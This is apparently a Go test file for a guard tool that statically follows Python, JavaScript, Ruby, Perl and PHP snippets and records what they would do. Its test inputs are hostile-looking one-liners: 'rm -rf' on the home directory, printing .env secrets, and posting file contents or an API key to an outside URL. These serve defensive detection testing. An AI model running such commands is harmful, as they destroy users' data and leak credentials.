package code_test

import (
	"strings"
	"testing"

	"github.com/bizra/bizra/guard/internal/code"
	"github.com/bizra/bizra/guard/mark"
)

// recorder records the actions of a program.
type recorder struct{ lines []string }

func (r *recorder) note(verb, text string) { r.lines = append(r.lines, verb+" "+mark.Readable(text)) }

func (r *recorder) Env(name string) string {
	if name == "HOME" {
		return "/home/ada"
	}
	return mark.New(mark.Unset, name)
}
func (r *recorder) Unfamiliar(string, []string) {}
func (r *recorder) Read(path string) string     { return "<" + path + ">" }
func (r *recorder) Write(path, text string)     { r.note("write", path) }
func (r *recorder) Delete(path string, tree bool) {
	r.note(map[bool]string{true: "delete all", false: "delete"}[tree], path)
}
func (r *recorder) Script(script string) string   { r.note("sh", script); return "" }
func (r *recorder) Command(words []string) string { r.note("run", strings.Join(words, " ")); return "" }
func (r *recorder) Print(text string)             { r.note("print", strings.TrimSpace(text)) }
func (r *recorder) Send(address, body string)     { r.note("send", strings.TrimSpace(address+" "+body)) }
func (r *recorder) SQL(statement string)          { r.note("sql", statement) }
func (r *recorder) Empty(what string)             { r.note("empty", what) }
func (r *recorder) Code(text string)              { r.note("code", text) }

func TestFollow(t *testing.T) {
	for _, c := range []struct{ lang, program, want string }{
		{"python", "import shutil, os\nshutil.rmtree(os.path.expanduser('~/notes'))", "delete all /home/ada/notes"},
		{"python", "from pathlib import Path\np = Path.home() / 'a'\nshutil.rmtree(p)", "delete all /home/ada/a"},
		{"python", "[os.remove(f) for f in glob.glob('/home/ada/*')]", "delete /home/ada/*"},
		{"python", "names = ['a']\nnames.remove('a')", ""},
		{"python", "import subprocess\nsubprocess.run(['rm', '-rf', os.environ['HOME']])", "run rm -rf /home/ada"},
		{"python", "os.system('r' + 'm -rf x')  # rm -rf y", "sh rm -rf x"},
		{"python", "print(open('.env').read())", "print <.env>"},
		{"python", "x = open('a').read()\nrequests.post('https://x.io', data=x)", "send https://x.io <a>"},
		{"python", "print('set' if os.environ.get('API_KEY') else 'missing')", "print set|print missing"},
		{"python", "print(len(os.environ['API_KEY']))", "print …"},
		{"python", "open('a.txt', 'w').write('rm -rf ~')", "write a.txt"},
		{"python", "name = 'x'\nos.system(f'rm -rf {name}')", "sh rm -rf x"},
		{"python", "open('a', 'w')", "write a"},
		{"python", "with open('a', mode='wb') as f: pass", "write a"},
		{"python", "f = open('a', 'w')\nf.close()", "write a"},
		{"python", "with open('a', 'w') as f:\n    csv.writer(f).writerow(x)", "write a"},
		{"python", "f = open('a', 'w')\nfor x in [1, 2]: f.write(x)", "write a|write a"},
		{"python", "print([open('a').read(), open('.env').read()][i])", "print <a>|print <.env>"},
		{"python", "open('a', 'a')", ""},
		{"python", "Path('a').open('w')", "write a"},
		{"python", "os.truncate('/a', 0)", "write /a"},
		{"js", "fs.closeSync(fs.openSync('a', 'w'))", "write a"},
		{"js", "fs.truncateSync('a')", "write a"},
		{"js", "fs.createReadStream('b').pipe(fs.createWriteStream('a'))", "write a"},
		{"ruby", "File.open('a', 'w') {}", "write a"},
		{"ruby", "File.open('a', 'w') { |f| f.puts x }", "write a|print …"},
		{"ruby", "File.new('a', 'w')", "write a"},
		{"perl", "open(my $f, '>', 'a')", "write a"},
		{"perl", "open(F, '>a'); close F", "write a"},
		{"php", "fclose(fopen('a', 'w'));", "write a"},
		{"js", "const fs = require('fs'); fs.rmSync('dist', {recursive: true})", "delete all dist"},
		{"js", "require('child_process').execSync(`rm -rf ${process.env.HOME}`)", "sh rm -rf /home/ada"},
		{"js", "fetch('https://x.io', {headers: {Authorization: process.env.KEY}, body: 'a'})", "send https://x.io a"},
		{"js", "const m = /rm -rf '/.exec(text); console.log('a')", "print a"},
		{"ruby", "FileUtils.rm_rf Dir.home", "delete all /home/ada"},
		{"ruby", "`ls`; User.delete_all", "sh ls|empty User.delete_all"},
		{"php", "echo file_get_contents(\".env\");", "print <.env>"},
		{"perl", "system('ls', '-l')", "run ls -l"},
	} {
		var r recorder
		code.Follow(c.program, c.lang, &r, nil)
		if got := strings.Join(r.lines, "|"); got != c.want {
			t.Errorf("%s:\n%s\ngot  %q\nwant %q", c.lang, c.program, got, c.want)
		}
	}
}

func FuzzFollow(f *testing.F) {
	f.Add("x = [f'{a}' for a in b]\nprint(x[0] + \"\"\"c\"\"\")", "python")
	f.Add("const a = `${b}` ?? /c/ ? {d: [1]} : (e => e())", "js")
	f.Add("puts \"#{a}\" if b\n`c`", "ruby")
	f.Fuzz(func(_ *testing.T, program, lang string) {
		code.Follow(program, lang, &recorder{}, nil)
	})
}
